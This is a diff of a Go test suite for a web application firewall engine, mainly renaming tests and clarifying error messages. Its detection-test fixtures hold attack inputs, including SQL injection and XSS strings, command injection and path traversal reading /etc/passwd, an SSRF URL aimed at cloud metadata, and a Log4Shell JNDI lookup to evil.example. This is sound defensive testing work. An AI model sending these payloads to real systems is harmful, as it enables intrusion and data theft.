@@ -22,7 +22,7 @@ import (
 	"github.com/edgefleet/edgefleet/observability"
 )
 
-// engine is compiled once: that is how it is used. telemetry is what it emits through.
+// All tests share one engine, as all tenants do in production, and its telemetry.
 var (
 	engine    = sync.OnceValues(func() (*waf.Engine, error) { return waf.NewEngine(waf.Options{Telemetry: telemetry}) })
 	telemetry = observability.Discard()
@@ -37,12 +37,12 @@ func newEngine(t testing.TB) *waf.Engine {
 	return e
 }
 
-type sent struct {
+type testRequest struct {
 	method, uri, contentType, body string
 	headers                        map[string]string
 }
 
-func (s sent) input(mode fleet.Mode) waf.Input {
+func (s testRequest) input(mode fleet.Mode) waf.Input {
 	h := http.Header{"User-Agent": {"Mozilla/5.0"}, "Accept": {"*/*"}}
 	if s.method == "" {
 		s.method = "GET"
@@ -61,7 +61,7 @@ func (s sent) input(mode fleet.Mode) waf.Input {
 
 const form = "application/x-www-form-urlencoded"
 
-var sqli = sent{uri: "/?q=" + url.QueryEscape("' OR 1=1--")}
+var sqli = testRequest{uri: "/?q=" + url.QueryEscape("' OR 1=1--")}
 
 func types(d waf.Decision) []fleet.AttackType {
 	var kinds []fleet.AttackType
@@ -71,7 +71,7 @@ func types(d waf.Decision) []fleet.AttackType {
 	return kinds
 }
 
-func TestTheModeDecidesWhatHappensToAnAttack(t *testing.T) {
+func TestInspect_Modes(t *testing.T) {
 	e := newEngine(t)
 	for _, test := range []struct {
 		mode             fleet.Mode
@@ -84,7 +84,7 @@ func TestTheModeDecidesWhatHappensToAnAttack(t *testing.T) {
 	} {
 		d := e.Inspect(t.Context(), sqli.input(test.mode))
 		if d.EngineError != nil || d.Malicious != test.malicious || d.Block != test.block {
-			t.Errorf("%s: %+v", test.mode, d)
+			t.Errorf("%s: unexpected decision %+v", test.mode, d)
 		}
 		if test.status == "" {
 			continue
@@ -93,25 +93,25 @@ func TestTheModeDecidesWhatHappensToAnAttack(t *testing.T) {
 			t.Errorf("%s: %s", test.mode, diff)
 		}
 		if d.Events[0].Status != test.status || d.Events[0].Mode != test.mode {
-			t.Errorf("%s: status %s, mode %s", test.mode, d.Events[0].Status, d.Events[0].Mode)
+			t.Errorf("%s: unexpected event status %s or mode %s", test.mode, d.Events[0].Status, d.Events[0].Mode)
 		}
 	}
 }
 
-// Arguments behind the thousandth are not inspected.
-func TestAThousandArgumentsHideNoAttack(t *testing.T) {
+// Arguments after the first thousand are not inspected.
+func TestInspect_ArgumentLimit(t *testing.T) {
 	e := newEngine(t)
 	many := strings.Repeat("a=1&", 1100)
 	for name, test := range map[string]struct {
-		sent  sent
+		sent  testRequest
 		block bool
 	}{
-		"a query":            {sent{uri: "/?" + many}, true},
-		"a form":             {sent{method: "POST", uri: "/", contentType: form, body: many}, true},
-		"both":               {sent{method: "POST", uri: "/?" + many, contentType: form, body: many}, true},
-		"a query, with json": {sent{method: "POST", uri: "/?" + many, contentType: "application/json", body: `{"a":1}`}, true},
-		"a long list":        {sent{method: "POST", uri: "/", contentType: "application/json", body: "[" + strings.Repeat("1,", 1100) + "1]"}, false},
-		"a large form":       {sent{method: "POST", uri: "/", contentType: form, body: strings.Repeat("a=1&", 900)}, false},
+		"a query":            {testRequest{uri: "/?" + many}, true},
+		"a form":             {testRequest{method: "POST", uri: "/", contentType: form, body: many}, true},
+		"both":               {testRequest{method: "POST", uri: "/?" + many, contentType: form, body: many}, true},
+		"a query, with json": {testRequest{method: "POST", uri: "/?" + many, contentType: "application/json", body: `{"a":1}`}, true},
+		"a long list":        {testRequest{method: "POST", uri: "/", contentType: "application/json", body: "[" + strings.Repeat("1,", 1100) + "1]"}, false},
+		"a large form":       {testRequest{method: "POST", uri: "/", contentType: form, body: strings.Repeat("a=1&", 900)}, false},
 	} {
 		t.Run(name, func(t *testing.T) {
 			d := e.Inspect(t.Context(), test.sent.input(fleet.ModeBlock))
@@ -119,14 +119,14 @@ func TestAThousandArgumentsHideNoAttack(t *testing.T) {
 				t.Fatalf("block %t, want %t: %v, %v", d.Block, test.block, types(d), d.EngineError)
 			}
 			if test.block && (len(d.Events) != 1 || len(d.Events[0].Rules) != 1 || !strings.HasPrefix(d.Events[0].Rules[0].Message, "Too many arguments")) {
-				t.Errorf("events %+v", d.Events)
+				t.Errorf("got events %+v, want one for the argument limit", d.Events)
 			}
 		})
 	}
 }
 
-// An attacker makes a body longer than what is inspected; the beginning of it is judged all the same.
-func TestPaddingHidesNoAttackBeforeIt(t *testing.T) {
+// The prefix of a body that exceeds the inspection limit is still inspected.
+func TestInspect_TruncatedBody(t *testing.T) {
 	e := newEngine(t)
 	const attack = "<script>alert(document.cookie)</script>"
 	padding := strings.Repeat("a", 1<<10)
@@ -134,15 +134,15 @@ func TestPaddingHidesNoAttackBeforeIt(t *testing.T) {
 		contentType, body string
 		block             bool
 	}{
-		"a field of a form":     {form, "q=" + url.QueryEscape(attack) + "&p=" + padding, true},
-		"a field of json":       {"application/json", `{"q":"` + attack + `","p":"` + padding, true},
-		"the text that is long": {"application/json; charset=utf-8", `{"q":"` + attack + padding, true},
-		"a text with encodings": {"application/json", `{"q":"\"` + attack + "%2541" + padding, true},
-		"a type that is json":   {"application/vnd.api+json", `[{"q":"` + attack + `"},"` + padding, true},
-		"no attack":             {"application/json", `{"q":"hello","p":"` + padding, false},
+		"form field":                    {form, "q=" + url.QueryEscape(attack) + "&p=" + padding, true},
+		"JSON field":                    {"application/json", `{"q":"` + attack + `","p":"` + padding, true},
+		"truncated string":              {"application/json; charset=utf-8", `{"q":"` + attack + padding, true},
+		"truncated string with escapes": {"application/json", `{"q":"\"` + attack + "%2541" + padding, true},
+		"JSON suffix type":              {"application/vnd.api+json", `[{"q":"` + attack + `"},"` + padding, true},
+		"no attack":                     {"application/json", `{"q":"hello","p":"` + padding, false},
 	} {
 		t.Run(name, func(t *testing.T) {
-			in := sent{method: "POST", uri: "/", contentType: test.contentType, body: test.body}.input(fleet.ModeBlock)
+			in := testRequest{method: "POST", uri: "/", contentType: test.contentType, body: test.body}.input(fleet.ModeBlock)
 			raw := in.Request.Input()
 			raw.Truncated = true
 			in.Request = request.Parse(raw, request.Limits{})
@@ -152,26 +152,26 @@ func TestPaddingHidesNoAttackBeforeIt(t *testing.T) {
 			}
 			for _, ev := range d.Events {
 				if strings.Contains(strings.Join(ev.Payloads, ""), "script") && test.contentType != form {
-					t.Errorf("a part of a body that was not parsed to its end left: %q", ev.Payloads)
+					t.Errorf("an event shows part of an incompletely parsed body: %q", ev.Payloads)
 				}
 			}
 		})
 	}
 }
 
-func TestAnEventSaysWhatWhereAndWho(t *testing.T) {
+func TestEvent_Fields(t *testing.T) {
 	d := newEngine(t).Inspect(t.Context(), sqli.input(fleet.ModeBlock))
 	if len(d.Events) != 1 {
-		t.Fatalf("%d events", len(d.Events))
+		t.Fatalf("got %d events, want 1", len(d.Events))
 	}
 	got := d.Events[0]
 	if len(got.Rules) == 0 || !slices.ContainsFunc(got.Rules, func(r fleet.MatchedRule) bool {
 		return r.ID == "942100" && r.Message == "SQL Injection Attack Detected via libinjection" && r.Severity == "critical"
 	}) {
-		t.Errorf("rules: %v", got.Rules)
+		t.Errorf("rules = %v, want 942100 among them", got.Rules)
 	}
 	if got.Score < 5 {
-		t.Errorf("score %d", got.Score)
+		t.Errorf("score = %d, want at least 5", got.Score)
 	}
 	got.Rules, got.Score = nil, 0
 	want := fleet.Event{
@@ -184,42 +184,42 @@ func TestAnEventSaysWhatWhereAndWho(t *testing.T) {
 	}
 }
 
-func TestNormalRequestsAreNotMalicious(t *testing.T) {
+func TestInspect_BenignRequests(t *testing.T) {
 	multipart := "--b\r\nContent-Disposition: form-data; name=\"doc\"; filename=\"report.pdf\"\r\nContent-Type: application/pdf\r\n\r\n%PDF\r\n--b--\r\n"
-	for name, s := range map[string]sent{
-		"a page":          {uri: "/blogs/123/index.php?q=hello+world&page=2"},
-		"a json post":     {method: "POST", uri: "/api/v1/orders", contentType: "application/json", body: `{"user":"bob","items":[{"id":1,"name":"blue shirt"}],"note":"leave at the door"}`},
-		"a login":         {method: "POST", uri: "/login", contentType: form, body: "user=bob&password=S3cr%26t%21&token=eyJhbGciOi"},
-		"an upload":       {method: "POST", uri: "/upload", contentType: "multipart/form-data; boundary=b", body: multipart},
-		"an api delete":   {method: "DELETE", uri: "/api/v1/orders/7"},
-		"a beacon":        {method: "POST", uri: "/beacon", contentType: "text/plain", body: `{"event":"click","x":12}`},
-		"with a referer":  {uri: "/", headers: map[string]string{"Referer": "https://www.example.org/search?q=shirts"}},
-		"with a session":  {uri: "/", headers: map[string]string{"Cookie": "SID=8f14e45fceea167a5a36dedd4bea2543; theme=dark"}},
-		"with a sensible": {uri: "/", headers: map[string]string{"Authorization": "Bearer eyJhbGciOiJIUzI1NiJ9.e30.abc"}},
+	for name, s := range map[string]testRequest{
+		"a page":              {uri: "/blogs/123/index.php?q=hello+world&page=2"},
+		"a json post":         {method: "POST", uri: "/api/v1/orders", contentType: "application/json", body: `{"user":"bob","items":[{"id":1,"name":"blue shirt"}],"note":"leave at the door"}`},
+		"a login":             {method: "POST", uri: "/login", contentType: form, body: "user=bob&password=S3cr%26t%21&token=eyJhbGciOi"},
+		"an upload":           {method: "POST", uri: "/upload", contentType: "multipart/form-data; boundary=b", body: multipart},
+		"an api delete":       {method: "DELETE", uri: "/api/v1/orders/7"},
+		"a beacon":            {method: "POST", uri: "/beacon", contentType: "text/plain", body: `{"event":"click","x":12}`},
+		"with a referer":      {uri: "/", headers: map[string]string{"Referer": "https://www.example.org/search?q=shirts"}},
+		"with a session":      {uri: "/", headers: map[string]string{"Cookie": "SID=8f14e45fceea167a5a36dedd4bea2543; theme=dark"}},
+		"with a bearer token": {uri: "/", headers: map[string]string{"Authorization": "Bearer eyJhbGciOiJIUzI1NiJ9.e30.abc"}},
 	} {
 		d := newEngine(t).Inspect(t.Context(), s.input(fleet.ModeBlock))
 		if d.Block || d.Malicious || len(d.Events) > 0 || d.EngineError != nil {
-			t.Errorf("%s: %+v", name, d)
+			t.Errorf("%s: got %+v, want no finding", name, d)
 		}
 	}
 }
 
-func TestAttacksOfEachKindAreFoundWhereTheyAre(t *testing.T) {
+func TestInspect_AttackTypesAndPoints(t *testing.T) {
 	for name, test := range map[string]struct {
-		sent  sent
+		sent  testRequest
 		kind  fleet.AttackType
 		point string
 	}{
-		"xss in a form":              {sent{method: "POST", uri: "/", contentType: form, body: "c=" + url.QueryEscape("<script>alert(1)</script>")}, fleet.AttackXSS, "post.form_urlencoded.c"},
-		"sqli in json":               {sent{method: "POST", uri: "/", contentType: "application/json", body: `{"a":{"b":["x","1' or '1'='1"]}}`}, fleet.AttackSQLi, "post.json_doc.hash.a.hash.b.array.1"},
-		"sqli in json called text":   {sent{method: "POST", uri: "/", contentType: "text/plain", body: `{"a":"1' or '1'='1' -- "}`}, fleet.AttackSQLi, "post.json_doc.hash.a"},
-		"a command in a cookie":      {sent{uri: "/", headers: map[string]string{"Cookie": "lang=;cat /etc/passwd; x=$(cat /etc/passwd)"}}, fleet.AttackPTrav, ""},
-		"path traversal":             {sent{uri: "/?file=../../../../etc/passwd"}, fleet.AttackPTrav, "get.file"},
-		"path traversal in the path": {sent{uri: "/static/..%2f..%2f..%2fetc/passwd"}, fleet.AttackPTrav, "uri"},
-		"log4shell in a header":      {sent{uri: "/", headers: map[string]string{"X-Api-Version": "${jndi:ldap://evil.example/a}"}}, fleet.AttackRCE, "header.X-API-VERSION"},
-		"a scanner":                  {sent{uri: "/", headers: map[string]string{"User-Agent": "sqlmap/1.5"}}, fleet.AttackScanner, "header.USER-AGENT"},
-		"ssrf":                       {sent{uri: "/?u=http://169.254.169.254/latest/meta-data/"}, fleet.AttackSSRF, "get.u"},
-		"broken json":                {sent{method: "POST", uri: "/", contentType: "application/json", body: `{"a":`}, fleet.AttackProtocol, ""},
+		"xss in a form":                {testRequest{method: "POST", uri: "/", contentType: form, body: "c=" + url.QueryEscape("<script>alert(1)</script>")}, fleet.AttackXSS, "post.form_urlencoded.c"},
+		"sqli in json":                 {testRequest{method: "POST", uri: "/", contentType: "application/json", body: `{"a":{"b":["x","1' or '1'='1"]}}`}, fleet.AttackSQLi, "post.json_doc.hash.a.hash.b.array.1"},
+		"sqli in json labeled as text": {testRequest{method: "POST", uri: "/", contentType: "text/plain", body: `{"a":"1' or '1'='1' -- "}`}, fleet.AttackSQLi, "post.json_doc.hash.a"},
+		"a command in a cookie":        {testRequest{uri: "/", headers: map[string]string{"Cookie": "lang=;cat /etc/passwd; x=$(cat /etc/passwd)"}}, fleet.AttackPTrav, ""},
+		"path traversal":               {testRequest{uri: "/?file=../../../../etc/passwd"}, fleet.AttackPTrav, "get.file"},
+		"path traversal in the path":   {testRequest{uri: "/static/..%2f..%2f..%2fetc/passwd"}, fleet.AttackPTrav, "uri"},
+		"log4shell in a header":        {testRequest{uri: "/", headers: map[string]string{"X-Api-Version": "${jndi:ldap://evil.example/a}"}}, fleet.AttackRCE, "header.X-API-VERSION"},
+		"a scanner":                    {testRequest{uri: "/", headers: map[string]string{"User-Agent": "sqlmap/1.5"}}, fleet.AttackScanner, "header.USER-AGENT"},
+		"ssrf":                         {testRequest{uri: "/?u=http://169.254.169.254/latest/meta-data/"}, fleet.AttackSSRF, "get.u"},
+		"broken json":                  {testRequest{method: "POST", uri: "/", contentType: "application/json", body: `{"a":`}, fleet.AttackProtocol, ""},
 	} {
 		t.Run(name, func(t *testing.T) {
 			d := newEngine(t).Inspect(t.Context(), test.sent.input(fleet.ModeBlock))
@@ -237,7 +237,7 @@ func TestAttacksOfEachKindAreFoundWhereTheyAre(t *testing.T) {
 	}
 }
 
-func ownRules(t *testing.T, specs ...fleet.RuleSpec) *rules.Set {
+func tenantRules(t *testing.T, specs ...fleet.RuleSpec) *rules.Set {
 	t.Helper()
 	var bundle []fleet.BundleRule
 	for i, s := range specs {
@@ -250,10 +250,10 @@ func ownRules(t *testing.T, specs ...fleet.RuleSpec) *rules.Set {
 	return set
 }
 
-func TestATenantsRuleBlocksAndAnExperimentalOneReports(t *testing.T) {
+func TestInspect_TenantRules(t *testing.T) {
 	own := fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `forbidden-\d+`, AttackType: fleet.AttackCustom, Comment: "no such thing"}
-	in := sent{uri: "/?a=forbidden-7"}.input(fleet.ModeBlock)
-	in.Rules = ownRules(t, own)
+	in := testRequest{uri: "/?a=forbidden-7"}.input(fleet.ModeBlock)
+	in.Rules = tenantRules(t, own)
 	d := newEngine(t).Inspect(t.Context(), in)
 	if !d.Block || !d.Malicious || len(d.Events) != 1 {
 		t.Fatalf("%+v", d)
@@ -263,14 +263,14 @@ func TestATenantsRuleBlocksAndAnExperimentalOneReports(t *testing.T) {
 	}
 
 	own.Experimental = true
-	in.Rules = ownRules(t, own)
+	in.Rules = tenantRules(t, own)
 	d = newEngine(t).Inspect(t.Context(), in)
 	if d.Block || d.Malicious || len(d.Events) != 1 || d.Events[0].Status != fleet.Monitored {
-		t.Errorf("experimental: %+v", d)
+		t.Errorf("experimental rule: got %+v, want one monitored event", d)
 	}
 }
 
-func TestNoSecretIsInAnEvent(t *testing.T) {
+func TestEvent_ContainsNoSecret(t *testing.T) {
 	const password, token, session = "hunter2&Geheim", "tok-9f8e7d6c", "sess4242abcd"
 	attack := url.QueryEscape("' OR 1=1--")
 	secrets := url.Values{"password": {password}, "token": {token}}.Encode()
@@ -278,14 +278,14 @@ func TestNoSecretIsInAnEvent(t *testing.T) {
 	if err != nil {
 		t.Fatal(err)
 	}
-	own := ownRules(t,
+	own := tenantRules(t,
 		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `(?s).*`, Point: fleet.Point{{"post"}}, AttackType: fleet.AttackXSS},
 		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `(?s).*`, Point: fleet.Point{{"uri"}}, AttackType: fleet.AttackRCE},
 		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `hunte`, AttackType: fleet.AttackSSI},
 		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `.*`, Point: fleet.Point{{"header", "COOKIE"}}, AttackType: fleet.AttackSSTI},
 		fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: `unter`, Point: fleet.Point{{"header", "REFERER"}}, AttackType: fleet.AttackRedir},
 	)
-	for name, s := range map[string]sent{
+	for name, s := range map[string]testRequest{
 		"query":     {uri: "/reset/" + url.PathEscape(password) + "?q=" + attack + "&" + secrets},
 		"form":      {method: "POST", uri: "/x?copy=" + url.QueryEscape(password), contentType: form, body: "q=" + attack + "&" + secrets},
 		"json":      {method: "POST", uri: "/", contentType: "application/json", body: string(quoted)},
@@ -329,55 +329,55 @@ func TestNoSecretIsInAnEvent(t *testing.T) {
 	}
 }
 
-func TestMessagesAreFixedText(t *testing.T) {
-	d := newEngine(t).Inspect(t.Context(), sent{uri: "/?q=" + url.QueryEscape("' OR 1=1--"), headers: map[string]string{"Proxy": "evil-value", "X-Http-Method": "evil-value"}}.input(fleet.ModeBlock))
+func TestEvent_RuleMessagesAreStatic(t *testing.T) {
+	d := newEngine(t).Inspect(t.Context(), testRequest{uri: "/?q=" + url.QueryEscape("' OR 1=1--"), headers: map[string]string{"Proxy": "evil-value", "X-Http-Method": "evil-value"}}.input(fleet.ModeBlock))
 	found := false
 	for _, e := range d.Events {
 		for _, r := range e.Rules {
 			found = found || r.Message == "HTTP header is restricted by policy"
 			if r.Message == "" || strings.Contains(r.Message, "proxy") || strings.Contains(r.Message, "%{") {
-				t.Errorf("rule %s has the message %q", r.ID, r.Message)
+				t.Errorf("rule %s has message %q, want static text", r.ID, r.Message)
 			}
 		}
 	}
 	if !found {
-		t.Errorf("the rule with a value in its message did not match: %+v", d.Events)
+		t.Errorf("the rule with a macro in its message did not match: %+v", d.Events)
 	}
 }
 
-func TestALargeBodyPassesAndItsBeginningIsInspected(t *testing.T) {
+func TestInspect_LargeBody(t *testing.T) {
 	big := `{"a":"` + strings.Repeat("lorem ipsum ", 20_000) + `"}`
-	if d := newEngine(t).Inspect(t.Context(), sent{method: "POST", uri: "/", contentType: "application/json", body: big}.input(fleet.ModeBlock)); d.Malicious || d.EngineError != nil {
-		t.Errorf("a large body: %+v", d)
+	if d := newEngine(t).Inspect(t.Context(), testRequest{method: "POST", uri: "/", contentType: "application/json", body: big}.input(fleet.ModeBlock)); d.Malicious || d.EngineError != nil {
+		t.Errorf("large benign body: got %+v, want no finding", d)
 	}
-	attack := sent{method: "POST", uri: "/", contentType: form, body: "q=" + url.QueryEscape("' OR 1=1--") + "&a=" + strings.Repeat("x", 200_000)}
+	attack := testRequest{method: "POST", uri: "/", contentType: form, body: "q=" + url.QueryEscape("' OR 1=1--") + "&a=" + strings.Repeat("x", 200_000)}
 	if d := newEngine(t).Inspect(t.Context(), attack.input(fleet.ModeBlock)); !d.Block {
-		t.Errorf("an attack before the limit: %+v", d)
+		t.Errorf("attack before the limit: got %+v, want it blocked", d)
 	}
 }
 
-func TestAPanicIsFencedToTheRequest(t *testing.T) {
+func TestInspect_RecoversFromPanic(t *testing.T) {
 	in := sqli.input(fleet.ModeBlock)
-	in.Request = nil // what no caller does: the engine dereferences it
-	in.Rules = ownRules(t, fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: "a", AttackType: fleet.AttackCustom})
+	in.Request = nil // provokes a panic in the engine
+	in.Rules = tenantRules(t, fleet.RuleSpec{Kind: fleet.RuleRegex, Pattern: "a", AttackType: fleet.AttackCustom})
 	d := newEngine(t).Inspect(t.Context(), in)
 	if d.Block || d.EngineError == nil || !strings.Contains(d.EngineError.Error(), "panicked") {
 		t.Errorf("%+v", d)
 	}
 	if d := newEngine(t).Inspect(t.Context(), sqli.input(fleet.ModeBlock)); !d.Block {
-		t.Errorf("the next request: %+v", d)
+		t.Errorf("next request: got %+v, want it blocked", d)
 	}
 	if diff := telemetry.Undeclared(); len(diff) > 0 {
 		t.Error(diff)
 	}
-	shown := httptest.NewRecorder()
-	telemetry.Handler().ServeHTTP(shown, httptest.NewRequest(http.MethodGet, "/metrics", http.NoBody))
-	if !strings.Contains(shown.Body.String(), `edgefleet_waf_errors_total{reason="panic_crs",tenant="acme"} 1`) {
+	metrics := httptest.NewRecorder()
+	telemetry.Handler().ServeHTTP(metrics, httptest.NewRequest(http.MethodGet, "/metrics", http.NoBody))
+	if !strings.Contains(metrics.Body.String(), `edgefleet_waf_errors_total{reason="panic_crs",tenant="acme"} 1`) {
 		t.Error("the panic is not counted")
 	}
 }
 
-func TestJudge_AppliesTheFailPolicyUnderOverload(t *testing.T) {
+func TestInspect_FailPolicyUnderOverload(t *testing.T) {
 	open := fleet.FailPolicy{Timeout: fleet.FailOpen}
 	for name, tc := range map[string]struct {
 		mode   fleet.Mode
@@ -399,17 +399,17 @@ func TestJudge_AppliesTheFailPolicyUnderOverload(t *testing.T) {
 	}
 }
 
-func TestOptionsOutOfRangeAreRefused(t *testing.T) {
+func TestNewEngine_RejectsInvalidOptions(t *testing.T) {
 	for _, o := range []waf.Options{{ParanoiaLevel: 5}, {AnomalyThreshold: -1}, {BodyLimit: 1}} {
 		if _, err := waf.NewEngine(o); !errors.Is(err, fleet.ErrInvalid) {
-			t.Errorf("%+v: %v", o, err)
+			t.Errorf("%+v: got %v, want ErrInvalid", o, err)
 		}
 	}
 }
 
-func BenchmarkJudge(b *testing.B) {
+func BenchmarkInspect(b *testing.B) {
 	e := newEngine(b)
-	for name, s := range map[string]sent{
+	for name, s := range map[string]testRequest{
 		"get":    {uri: "/blogs/123/index.php?q=hello+world&page=2"},
 		"json":   {method: "POST", uri: "/", contentType: "application/json", body: `{"user":"bob","items":[{"id":1,"name":"blue shirt"}]}`},
 		"attack": sqli,
